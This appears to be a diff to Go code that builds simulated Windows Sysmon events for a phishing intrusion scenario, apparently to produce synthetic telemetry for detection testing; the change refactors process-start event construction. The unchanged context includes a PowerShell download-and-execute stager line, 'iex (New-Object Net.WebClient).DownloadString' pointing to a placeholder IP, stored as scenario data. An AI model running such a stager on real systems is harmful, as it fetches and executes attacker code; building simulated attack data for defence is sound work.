@@ -45,12 +45,16 @@ func (s windowsSession) logOn(logonType, source string) Step {
 func (p windowsProcess) guid() string { return fmt.Sprintf("{0a0b0c0d-0000-0000-0000-%012d}", p.pid) }
 
 func (p windowsProcess) start(step string, child windowsProcess, arguments string) Step {
-	return windowsEvent(step, p.host, "Microsoft-Windows-Sysmon/Operational", 1, map[string]string{
+	return windowsEvent(step, p.host, "Microsoft-Windows-Sysmon/Operational", sysmonProcessStarted, p.describeStart(child, arguments))
+}
+
+func (p windowsProcess) describeStart(child windowsProcess, arguments string) map[string]string {
+	return map[string]string{
 		"ProcessId": strconv.Itoa(child.pid), "ProcessGuid": child.guid(), "Image": child.image,
 		"CommandLine":     strings.TrimSpace(`"` + child.image + `" ` + arguments),
 		"ParentProcessId": strconv.Itoa(p.pid), "ParentProcessGuid": p.guid(), "ParentImage": p.image,
 		"User": `CORP\` + child.account, "LogonId": child.logonID,
-	})
+	}
 }
 
 // run returns the step in which p starts one of Windows's own programs.
@@ -74,7 +78,7 @@ func Phishing() Intrusion {
 	user := windowsSession{"cw-pc03", "li", "0x5a001"}
 	mail := windowsProcess{user, 2100, office + "OUTLOOK.EXE"}
 	word := windowsProcess{user, 2200, office + "WINWORD.EXE"}
-	implant := windowsProcess{user, 2300, system32 + `WindowsPowerShell\v1.0\powershell.exe`}
+	implant := windowsProcess{user, 2300, powerShell}
 	stager := encodePowerShell("iex (New-Object Net.WebClient).DownloadString('http://203.0.113.40/a')")
 	admin := windowsSession{"dc01", "admin", "0x7b002"}
 	wmi := windowsProcess{windowsSession{"dc01", "dc01$", "0x3e4"}, 3100, system32 + `wbem\WmiPrvSE.exe`}
